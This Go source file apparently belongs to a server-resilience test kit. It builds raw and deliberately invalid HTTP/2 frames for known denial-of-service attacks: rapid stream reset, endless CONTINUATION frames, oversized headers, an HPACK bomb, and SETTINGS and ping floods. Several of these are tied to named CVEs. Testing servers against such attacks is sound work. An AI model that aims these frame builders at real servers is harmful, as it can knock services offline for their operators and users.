//go:build linux

package abuse

import (
	"bytes"
	"strconv"
	"strings"

	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"

	"github.com/ushercluster/usher/scripts/kit/cluster"
)

// wire builds an HTTP/2 client's frames, including invalid ones. Its methods cannot fail, because they write to memory and allow
// frames that the RFC forbids.
type wire struct {
	out    bytes.Buffer
	frames *http2.Framer
	block  bytes.Buffer
	fields *hpack.Encoder
}

func newWire() *wire {
	w := &wire{}
	w.frames = http2.NewFramer(&w.out, nil)
	w.frames.AllowIllegalWrites = true
	w.fields = hpack.NewEncoder(&w.block)
	return w
}

// take returns the bytes written since the previous call. They are valid until the next write.
func (w *wire) take() []byte {
	b := w.out.Bytes()
	w.out.Reset()
	return b
}

// begin writes the connection preface (RFC 9113 3.4), with a connection window large enough for all responses.
func (w *wire) begin(settings ...http2.Setting) {
	w.out.WriteString(http2.ClientPreface)
	_ = w.frames.WriteSettings(settings...)
	_ = w.frames.WriteWindowUpdate(0, 1<<30)
}

// target describes a request.
type target struct {
	Method, Path, Cookie string
	Length               int // Content-Length; 0 for no body
}

// head returns the HPACK-encoded headers of a request.
func (w *wire) head(t target) []byte {
	w.block.Reset()
	w.field(":method", t.Method)
	w.field(":scheme", "https")
	w.field(":authority", cluster.ServerName)
	w.field(":path", t.Path)
	w.field("user-agent", "Mozilla/5.0 (X11; Linux x86_64; rv:128.0)")
	if t.Cookie != "" {
		w.field("cookie", t.Cookie)
	}
	if t.Length > 0 {
		w.field("content-length", strconv.Itoa(t.Length))
	}
	return w.block.Bytes()
}

func (w *wire) field(name, value string) {
	_ = w.fields.WriteField(hpack.HeaderField{Name: name, Value: value}) // writing to memory cannot fail
}

// request writes a request's HEADERS frame. The caller sends the body, if there is one.
func (w *wire) request(stream uint32, t target) {
	w.headers(stream, w.head(t), t.Length == 0, true)
}

func (w *wire) headers(stream uint32, block []byte, last, whole bool) {
	_ = w.frames.WriteHeaders(http2.HeadersFrameParam{StreamID: stream, BlockFragment: block, EndStream: last, EndHeaders: whole})
}

// reset cancels a stream (CVE-2023-44487).
func (w *wire) reset(stream uint32) { _ = w.frames.WriteRSTStream(stream, http2.ErrCodeCancel) }

// endless starts a header block that must be continued in CONTINUATION frames (CVE-2023-45288).
func (w *wire) endless(stream uint32, t target) { w.headers(stream, w.head(t), true, false) }

// further writes a CONTINUATION frame with one small header.
func (w *wire) further(stream uint32) {
	w.block.Reset()
	_ = w.fields.WriteField(hpack.HeaderField{Name: "x-a", Value: "b", Sensitive: true}) // never indexed, so all frames have the same size
	_ = w.frames.WriteContinuation(stream, false, w.block.Bytes())
}

// fragment is the number of header bytes per frame, a size that every server must accept (RFC 9113 4.2).
const fragment = 16 << 10

// large writes a request with size bytes of headers.
func (w *wire) large(stream uint32, t target, size int) {
	w.head(t)
	value := strings.Repeat("~", 1000) // Huffman coding would lengthen this, so it is sent literally
	for i := 0; w.block.Len() < size; i++ {
		w.field("x-large-"+strconv.Itoa(i), value)
	}
	block := w.block.Bytes()
	w.headers(stream, block[:fragment], true, false)
	for block = block[fragment:]; len(block) > 0; {
		n := min(len(block), fragment)
		_ = w.frames.WriteContinuation(stream, n == len(block), block[:n])
		block = block[n:]
	}
}

// bombed is the size of the header in an HPACK bomb. With 32 bytes of overhead, it must fit in the dynamic table of 4,096 bytes
// (RFC 7541 4.1).
const bombed = 3900

// bomb writes a request that refers to one large entry of the dynamic table many times (CVE-2016-6581). The entry stays in the
// encoder's table, so each reference in later requests also takes one byte.
func (w *wire) bomb(stream uint32, t target) {
	w.head(t)
	w.field("x-bomb", strings.Repeat("~", bombed))
	for w.block.Len() < fragment-1 {
		w.block.WriteByte(0x80 | firstDynamic) // RFC 7541 6.1: the newest entry of the dynamic table
	}
	w.headers(stream, w.block.Bytes(), true, true)
}

// firstDynamic is the index of the newest field of the dynamic table (RFC 7541 2.3.3).
const firstDynamic = 62

func (w *wire) ping() { _ = w.frames.WritePing(false, [8]byte{'a', 'b', 'u', 's', 'e'}) }

// settings writes a SETTINGS frame that toggles the window size of all streams between two values.
func (w *wire) settings(n int) {
	_ = w.frames.WriteSettings(http2.Setting{ID: http2.SettingInitialWindowSize, Val: uint32(1<<16 + n%2)})
}

// data writes a DATA frame of n bytes, which may be zero.
func (w *wire) data(stream uint32, n int) {
	_ = w.frames.WriteData(stream, false, bytes.Repeat([]byte{'x'}, n))
}

// grant opens a stream's flow-control window by n bytes.
func (w *wire) grant(stream uint32, n int) { _ = w.frames.WriteWindowUpdate(stream, uint32(n)) }
